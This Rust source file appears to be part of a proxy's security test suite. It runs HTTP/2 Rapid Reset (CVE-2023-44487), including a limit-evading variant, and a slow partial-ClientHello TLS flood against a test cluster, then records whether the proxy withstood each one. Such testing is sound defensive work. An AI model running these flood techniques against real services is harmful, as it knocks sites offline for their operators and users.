//! Attacks that occupy a site's proxy or its application at little cost to the attacker.

use std::sync::Arc;
use std::time::Duration;

use anyhow::ensure;
use bulkhead_proto::ingress::HTTPS_PORT;
use bulkhead_proto::limits::HANDSHAKE_TIMEOUT;
use rustls::{ClientConnection, ContentType};
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::time::{sleep, timeout};

use super::frames::{self, Http2Client};
use super::{ATTACKER, AttackedSite, HOST, STEP_TIMEOUT};
use crate::attack::fixture::AttackFixture;
use crate::attack::{AttackBlockReason, AttackOutcome, AttackResult, client};

/// Runs an attack that cancels its requests, so that they do not count toward the limit of streams (CVE-2023-44487).
pub(in crate::attack) async fn rapid_reset(fixture: &mut AttackFixture) -> AttackResult {
    const BATCHES: u32 = 50;
    const BATCH_STREAMS: u32 = 100;
    let site = AttackedSite::up(fixture).await?;
    let proxy = site.cluster.workers[0].pid_of("bulkhead-proxy")?;
    ensure!(
        cancel(&site, 1, BATCH_STREAMS, ResetTime::AfterAccept).await?,
        "a browser cannot leave a page"
    );
    for time in [ResetTime::AtOnce, ResetTime::AfterAccept] {
        if cancel(&site, BATCHES, BATCH_STREAMS, time).await? {
            let count = BATCHES * BATCH_STREAMS;
            return Ok(AttackOutcome::Succeeded(format!(
                "canceled {count} requests on one connection ({time:?})"
            )));
        }
    }
    site.take_heads().await?; // fails if the canceled requests still occupy the application
    Ok(outcome_after_flood(&site, proxy).await)
}

#[derive(Clone, Copy, Debug)]
enum ResetTime {
    AtOnce,
    /// After the proxy has read the request. This evades a limit on the resets of streams that wait to be accepted.
    AfterAccept,
}

/// Opens and resets streams on one connection. Returns whether that is still open.
async fn cancel(
    site: &AttackedSite,
    batches: u32,
    batch_streams: u32,
    time: ResetTime,
) -> anyhow::Result<bool> {
    let mut client = Http2Client::connect(site).await?;
    let open = |stream| frames::request(stream, &frames::fields(":path", "/hang"), "");
    for batch in 0..batches {
        let streams = (0..batch_streams).map(|index| 2 * (batch * batch_streams + index) + 1);
        let writes: Vec<Vec<u8>> = match time {
            ResetTime::AtOnce => vec![
                streams
                    .flat_map(|stream| [open(stream), frames::reset(stream)].concat())
                    .collect(),
            ],
            // The empty write waits for another round trip.
            ResetTime::AfterAccept => vec![
                streams.clone().flat_map(open).collect(),
                Vec::new(),
                streams.flat_map(frames::reset).collect(),
            ],
        };
        for frames in writes {
            if !client.survives(frames).await? {
                return Ok(false);
            }
        }
    }
    Ok(true)
}

/// Runs an attack that sends many `ClientHello` messages, a byte at a time and without ever completing one.
pub(in crate::attack) async fn partial_hellos(fixture: &mut AttackFixture) -> AttackResult {
    const CONNECTIONS: usize = 700;
    const FIRST_BYTES: usize = 20;
    let site = AttackedSite::up(fixture).await?;
    let proxy = site.cluster.workers[0].pid_of("bulkhead-proxy")?;
    let mut hello = Vec::new();
    ClientConnection::new(Arc::new(client::config(None)), HOST.try_into()?)?.write_tls(&mut hello)?;
    let (first, rest) = hello.split_at(FIRST_BYTES);

    let mut honest = site.connect(ATTACKER, HTTPS_PORT).await?;
    honest.write_all(first).await?;
    sleep(super::QUIET_TIME).await;
    honest.write_all(rest).await?;
    let record = ContentType::from(timeout(STEP_TIMEOUT, honest.read_u8()).await??);
    ensure!(
        record == ContentType::Handshake,
        "a ClientHello in two packets got {record:?}"
    );

    let mut flood = Vec::new();
    for _ in 0..CONNECTIONS {
        let mut connection = site.connect(ATTACKER, HTTPS_PORT).await?;
        let _ = connection.write_all(first).await; // the proxy may have closed it already
        flood.push(connection);
    }
    // Waiting for the attacker's connections to time out does not count.
    if timeout(HANDSHAKE_TIMEOUT * 4 / 5, site.serves_customer(HOST)).await != Ok(true) {
        return Ok(AttackOutcome::Succeeded(
            "the site served no other client during the flood".into(),
        ));
    }
    for byte in rest
        .iter()
        .take(usize::try_from(3 * HANDSHAKE_TIMEOUT.as_secs())?)
    {
        flood.retain(|connection| connection.try_write(&[*byte]).is_ok());
        if flood.is_empty() {
            return Ok(outcome_after_flood(&site, proxy).await);
        }
        sleep(Duration::from_secs(1)).await;
    }
    Ok(AttackOutcome::Succeeded(format!(
        "kept {} handshakes beyond their timeout",
        flood.len()
    )))
}

/// A crash of the proxy would also have closed the attacker's connections.
async fn outcome_after_flood(site: &AttackedSite, proxy: u32) -> AttackOutcome {
    if site.serves_customer(HOST).await
        && site.cluster.workers[0].pid_of("bulkhead-proxy").ok() == Some(proxy)
    {
        AttackOutcome::Blocked(AttackBlockReason::Closed)
    } else {
        AttackOutcome::Succeeded("the site was interrupted".into())
    }
}
